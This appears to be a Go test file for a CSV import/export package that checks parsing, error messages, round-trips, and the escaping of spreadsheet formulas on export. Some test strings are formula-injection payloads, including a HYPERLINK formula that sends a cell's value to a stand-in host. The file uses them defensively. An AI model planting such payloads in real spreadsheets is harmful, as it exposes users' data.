package csvfile_test

import (
	"bytes"
	"encoding/csv"
	"errors"
	"fmt"
	"reflect"
	"runtime"
	"slices"
	"strings"
	"testing"

	"golang.org/x/text/encoding"
	"golang.org/x/text/encoding/unicode"
	"pgregory.net/rapid"

	"github.com/goferry/goferry/backends/sheets"
	"github.com/goferry/goferry/backends/sheets/internal/csvfile"
	"github.com/goferry/goferry/internal/assert"
)

var columns = []string{"id", "v"}

// read returns the cells of column v of a file, as they would replace the stored rows in order.
func read(file string, stored []sheets.Row, opts csvfile.Options) (cells []any, err error) {
	text, err := csvfile.ReadText(strings.NewReader(file), "")
	if err != nil {
		return nil, err
	}
	f, err := csvfile.Open(text, columns, "id", opts)
	if err != nil {
		return nil, err
	}
	if !slices.Contains(f.Columns, "v") {
		return nil, errors.New("the file lacks v")
	}
	p, err := csvfile.NewParser(f, stored)
	if err != nil {
		return nil, err
	}
	for r := range f.Records() {
		var old any
		if len(cells) < len(stored) {
			old = stored[len(cells)]["v"]
		}
		cell, err := p.Cell(r, slices.Index(f.Columns, "v"), old)
		if err != nil {
			return nil, err
		}
		cells = append(cells, cell)
	}
	return cells, nil
}

func rowsOf(cells ...any) (rows []sheets.Row) {
	for i, cell := range cells {
		rows = append(rows, sheets.Row{"id": fmt.Sprint("k", i), "v": cell})
	}
	return rows
}

func TestDialects(t *testing.T) {
	t.Parallel()
	const plain = "id,v\na,Zoë €\nb,\"x,;\"\"\r\ny\"\n"
	in := func(e encoding.Encoding) string {
		text, _ := e.NewEncoder().String(plain)
		return text
	}
	delimited := func(d string) string { return strings.Replace(plain, ",", d, 3) }
	tests := map[string]string{
		"plain":         plain,
		"semicolons":    "sep=;\n" + delimited(";"),
		"tabs":          delimited("\t"),
		"padded":        delimited(", "),
		"partly padded": strings.Replace(plain, ",", ", ", 2),
		"header":        " ID,V\u00a0" + plain[4:],
		"title":         "Report: id; all,\n\n" + plain,
		"empty rows":    strings.Replace(plain, "\n", "\n,\n\n \n", 2) + ",,\n",
		"empty columns": strings.Replace(plain, "\n", ",,\n", 2),
		"CR":            strings.Replace(plain, "\n", "\r", 2),
		"CRLF":          strings.TrimSuffix(strings.Replace(plain, "\n", "\r\n", 2), "\n"),
		"BOM":           in(unicode.UTF8BOM),
		"UTF-16":        in(unicode.UTF16(unicode.LittleEndian, unicode.UseBOM)),
		"UTF-16BE":      in(unicode.UTF16(unicode.BigEndian, unicode.UseBOM)),
	}
	for name, file := range tests {
		if got, err := read(file, nil, csvfile.Options{}); err != nil || !reflect.DeepEqual(got, []any{"Zoë €", "x,;\"\r\ny"}) {
			t.Errorf("%s: got %q, %v", name, got, err)
		}
	}
}

func TestValuesFollowTheColumn(t *testing.T) {
	t.Parallel()
	const date = "2024-02-29T00:00:00Z"
	tests := []struct {
		stored         []any
		fields         string
		decimal, dates string
		asked          csvfile.Type
		want           []any
	}{
		{stored: []any{1.5, nil}, fields: "12.50| 3 |1,234.5|1.234|1E3|", want: []any{12.5, 3.0, 1234.5, 1.234, 1000.0, nil}},
		{stored: []any{1.5}, fields: "12,50|1.234,5|1 300", want: []any{12.5, 1234.5, 1300.0}},
		{stored: []any{1.0}, fields: "1,300", decimal: "point", want: []any{1300.0}},
		{stored: []any{1.234}, fields: "1.234|1,300", decimal: "comma", want: []any{1234.0, 1.3}},
		{stored: []any{1.0, nil}, fields: "|7.0", want: []any{nil, 7.0}},
		{stored: []any{"x"}, fields: "", want: []any{nil}},
		{stored: []any{false}, fields: "TRUE|no", want: []any{true, false}},
		{stored: []any{"x"}, fields: "12.50|true|7| a ", want: []any{"12.50", "true", "7", " a "}},
		{stored: []any{date}, fields: "2024-02-29", want: []any{date}},
		{stored: []any{1.0}, fields: "2024-02-29 18:00", asked: csvfile.Date, want: []any{45351.75}},
		{stored: []any{"12.50"}, fields: "12.50", asked: csvfile.Number, want: []any{12.5}},
		{stored: []any{1.0, "n/a"}, fields: "12.50|none", want: []any{12.5, "none"}},
		{fields: "$89.99|(45.25)|−3|-$1,234.5|5 €|($2)", asked: csvfile.Number, want: []any{89.99, -45.25, -3.0, -1234.5, 5.0, -2.0}},
		{stored: []any{date}, fields: "29/02/2024|29.2.2024 0:00|2024-02-29", dates: "day-first", want: []any{date, date, date}},
		{fields: "2/29/2024 12:00 AM", dates: "month-first", asked: csvfile.Date, want: []any{date}},
		{fields: "12.50|3", want: []any{12.5, 3.0}},
		{fields: "12,5|1 300,25", want: []any{12.5, 1300.25}},
		{fields: "555 123 456", want: []any{"555 123 456"}},
		{fields: "TRUE|False", want: []any{true, false}},
		{fields: "007|+49301|1e5|12345678901234567890|192.168.100.200", want: []any{"007", "+49301", "1e5", "12345678901234567890", "192.168.100.200"}},
	}
	for _, tt := range tests {
		file := "id;v\nk;" + strings.ReplaceAll(tt.fields, "|", "\nk;")
		got, err := read(file, rowsOf(tt.stored...), csvfile.Options{Decimal: tt.decimal, Dates: tt.dates, Types: map[string]csvfile.Type{"v": tt.asked}})
		if err != nil || !reflect.DeepEqual(got, tt.want) {
			t.Errorf("%s over %v: got %#v, %v, want %#v", tt.fields, tt.stored, got, err, tt.want)
		}
	}
}

func TestErrorsNameThePlace(t *testing.T) {
	t.Parallel()
	tests := []struct {
		stored     any
		file, want string
	}{
		{1.0, "id,v\n\n\"a\nb\",1\nc,\"1,300\"", `line 5, column "v": the decimal separator is ambiguous: set -decimal`},
		{nil, "id;v\na;1,300", "-decimal"},
		{1.0, "id;v\na;1.300", "-decimal"},
		{1.0, "id,v\na,secret", `-type "v=text"`},
		{1.0, "id,v\na,007", "leading zeros"},
		{1.0, "id,v\na,9007199254740993", "more digits"},
		{1.0, "id,v\na,2024-01-02", "COLUMN=date"},
		{1.0, "id,v\na,1e+21", `-type "v=number"`},
		{1.5, "id,v\na, ", `-allow-blank "v"`},
		{"2024-02-29T00:00:00Z", "id,v\na,", `-allow-blank "v"`},
		{true, "id,v\na,secret", "neither true nor false"},
		{"2024-02-29T00:00:00Z", "id,v\na,01/02/2024", "-dates day-first or month-first"},
		{1.5, "id,v\na,$1.5", `-type "v=number"`},
		{nil, "id,v\na," + strings.Repeat("secret", 9000), `line 2, column "v": the value is longer`},
		{nil, "id,v\na" + strings.Repeat(",", 20_000), "so many columns"},
		{nil, "id,v\na,\"secret\nb,c", "line 2, field 2: the quote is not closed"},
		{nil, "id,v\na,\"secret\"x", "text follows"},
		{nil, "id,v\na", `line 2 ends before column "v"`},
		{nil, "id,v\na,1,300", "field 3 has no header"},
		{nil, "id,v\nid,v", "line 2 repeats the header"},
		{nil, "id,v,V", "twice"},
		{nil, "id,other", `"other", is not in the table`},
		{nil, "v\nsecret", "lacks the key column"},
		{nil, "id,v\na,é\nb,\xe9", "line 3 is not valid text"},
		{nil, "PK\x03\x04", "save it as CSV"},
		{nil, "\ufeff", "empty"},
	}
	for _, tt := range tests {
		_, err := read(tt.file, rowsOf(tt.stored), csvfile.Options{})
		if got := fmt.Sprint(err); !strings.Contains(got, tt.want) || strings.Contains(got, "secret") {
			t.Errorf("%.40q: got %v, want %s", tt.file, err, tt.want)
		}
	}
}

func TestExportReadsBack(t *testing.T) {
	t.Parallel()
	cell := rapid.OneOf(
		rapid.StringMatching(`'{0,2} ?(=1\+1|=A1|-f\(1,2\)|="a"|@a|-|TRUE|true|1\.10|1,300|1 300[.,]5|1\.234|007|12|1E\+21|\r\n|")`).AsAny(),
		rapid.StringMatching(`[^\x00\x1f]{1,4}`).AsAny(), rapid.Float64().AsAny(), rapid.Bool().AsAny(), rapid.Just[any](nil))
	rapid.Check(t, func(t *rapid.T) {
		want, forExcel := rapid.SliceOfN(cell, 1, 3).Draw(t, "cells"), rapid.Bool().Draw(t, "forExcel")
		var file bytes.Buffer
		assert.Must(t, csvfile.Write(&file, columns, rowsOf(want...), forExcel))
		for _, stored := range [][]sheets.Row{nil, rowsOf(want...)} {
			got, err := read(file.String(), stored, csvfile.Options{})
			for i := range want {
				if err != nil || got[i] != want[i] {
					t.Fatalf("%q: got %#v, %v, want %#v", file.String(), got, err, want)
				}
			}
		}
	})
}

func TestQuotesMarkTextOnlyAsInAnExport(t *testing.T) {
	t.Parallel()
	const exported = "id,v\nk0,\"1.10\"\n"
	var file bytes.Buffer
	if err := csvfile.Write(&file, columns, rowsOf("1.10"), false); err != nil || file.String() != exported {
		t.Errorf("got %q, %v, want %q", file.String(), err, exported)
	}
	for file, want := range map[string]any{
		exported:                       "1.10",
		"id,v\n\"k0\",\"1.10\"":        1.1,
		"\"id\",\"v\"\n\"1\",\"1.10\"": 1.1,
		"id;v\nk0;\"1.10\"":            1.1,
		"id,v\nk0,\"1,000.5\"":         1000.5,
	} {
		if got, err := read(file, nil, csvfile.Options{}); err != nil || got[0] != want {
			t.Errorf("%q: got %#v, %v, want %#v", file, got, err, want)
		}
	}
}

func TestDeclaredTypes(t *testing.T) {
	t.Parallel()
	tests := []struct {
		declared, field string
		asked           csvfile.Type
		stored, want    any
		err             string
	}{
		{declared: "string", field: "1.10", want: "1.10"},
		{declared: "string", field: "", stored: 7.0},
		{declared: "bool", field: "1", want: true},
		{declared: "bool", field: "x", asked: csvfile.Text, err: "true or false"},
		{declared: "int8", field: `"-128"`, want: -128.0},
		{declared: "int8", field: "128", err: "from -128 to 127"},
		{declared: "int8", field: "n/a", stored: "n/a", want: "n/a"},
		{declared: "uint", field: "-1", err: "from 0 to"},
		{declared: "int", field: "1.5", asked: csvfile.Number, err: "integers"},
		{declared: "int", field: "", err: "missing"},
		{declared: "int,optional", field: "", stored: 1.0},
		{declared: "float64", field: "1.5", stored: 1.0, want: 1.5},
		{declared: "float32", field: "1e39", err: "numbers from"},
		{declared: "time", field: "2024-02-29", want: "2024-02-29T00:00:00Z"},
		{declared: "time", field: "2024-02-29", stored: 45000.0, want: 45351.0},
		{declared: "time", field: "45351", stored: 45000.0, want: 45351.0},
		{declared: "time", field: "45351", asked: csvfile.Number, want: 45351.0},
		{declared: "time", field: "2024", err: `-type "v=number"`},
		{declared: "time", field: "20240229", stored: 45000.0, want: 45351.0},
		{declared: "time", field: "20240230", stored: 45000.0, err: "dates"},
		{declared: "of a later release", field: "1.10", want: 1.1},
	}
	for _, tt := range tests {
		opts := csvfile.Options{Declared: map[string]string{"v": tt.declared}, Types: map[string]csvfile.Type{"v": tt.asked}}
		got, err := read("id,v\nk0,"+tt.field, rowsOf(tt.stored), opts)
		if (err == nil) != (tt.err == "") || !strings.Contains(fmt.Sprint(err), tt.err) || err == nil && got[0] != tt.want {
			t.Errorf("%+v: got %#v, %v", tt, got, err)
		}
	}
}

func TestExcelGetsNoFormula(t *testing.T) {
	t.Parallel()
	var file bytes.Buffer
	rows := []sheets.Row{{"=h": "=1+1"}, {"=h": "\t@SUM(A1)"}, {"=h": "+A1"}, {"=h": "-A1"}, {"=h": -1.0}, {"=h": "'tis"}}
	assert.Must(t, csvfile.Write(&file, []string{"=h"}, rows, true))
	got, err := csv.NewReader(&file).ReadAll()
	if want := [][]string{{"\ufeff'=h"}, {"'=1+1"}, {"'\t@SUM(A1)"}, {"'+A1"}, {"'-A1"}, {"-1"}, {"'tis"}}; err != nil || !reflect.DeepEqual(got, want) {
		t.Errorf("got %q, %v, want %q", got, err, want)
	}
}

func TestAPlainExportMarksOnlyTextThatMayRun(t *testing.T) {
	t.Parallel()
	tests := map[string][]string{
		"'": {
			`=HYPERLINK("https://example.com/?"&A3,"open")`, "=A1", " =A1", "\t=\nA1", "＝ＳＵＭ（１）", "+SUM(A1:A2)", "@SUM (A1)",
			"-1+LOG10(A1)", "-2+x|y!z", "=1|2!3", "+'other.ods'#$Sheet1.A1", "-'[other.xlsx]Sheet 1'!A1", "+[other.xlsx]Sheet1!A1",
		},
		"": {"-NxK3fQ9aB2", "@ann", "+49 (0)30 1234 ext. 5", "-20 EUR", "- it's done!", "--verbose", "+ve", "-", "===", "a=SUM(1)"},
	}

	for mark, texts := range tests {
		for _, text := range texts {
			var file bytes.Buffer
			assert.Must(t, csvfile.Write(&file, []string{text}, []sheets.Row{{text: text}}, false))

			got, err := csv.NewReader(&file).ReadAll()
			if want := [][]string{{mark + text}, {mark + text}}; err != nil || !reflect.DeepEqual(got, want) {
				t.Errorf("got %q, %v, want %q", got, err, want)
			}
		}
	}
}

func TestExcelGetsNoTextThatItWouldConvert(t *testing.T) {
	t.Parallel()
	for _, text := range []string{"04567", "891e3", "123456789012345678", "1 234", "15%", "$5", "(4)", "０７"} {
		var file bytes.Buffer
		assert.Must(t, csvfile.Write(&file, []string{"id"}, []sheets.Row{{"id": text}}, true))
		assert.Equal(t, file.String(), "\ufeffid\n'"+text+"\n")
	}
}

// No file makes the parser panic or allocate out of proportion, and what it reads survives an export.
func FuzzImport(f *testing.F) {
	for _, file := range []string{
		"id,v\na,1.10\nb,\"1.10\"", "id,v\n=\"07\",'=\"1\"\nb,''07\nc,8e3", "id;v\na;1 234,5\nb;($4)", "t\n\nid, v\r\na, '=1\rb,\"\"\"\n\"", "id\tv\na\tTRUE\nb\t−1e21", "\xff\xfei\x00d\x00,\x00v\x00",
	} {
		f.Add(file, false)
	}
	f.Fuzz(func(t *testing.T, file string, forExcel bool) {
		var before, after runtime.MemStats
		runtime.ReadMemStats(&before)
		cells, err := read(file, nil, csvfile.Options{})
		runtime.ReadMemStats(&after)
		if used := after.TotalAlloc - before.TotalAlloc; used > 16<<20+4096*uint64(len(file)) {
			t.Fatalf("%d bytes took %d", len(file), used)
		}
		if err != nil {
			return
		}
		var exported bytes.Buffer
		assert.Must(t, csvfile.Write(&exported, columns, rowsOf(cells...), forExcel))
		if again, err := read(exported.String(), nil, csvfile.Options{}); err != nil || !slices.Equal(again, cells) {
			t.Fatalf("%q: got %#v, %v, want %#v", exported.String(), again, err, cells)
		}
	})
}
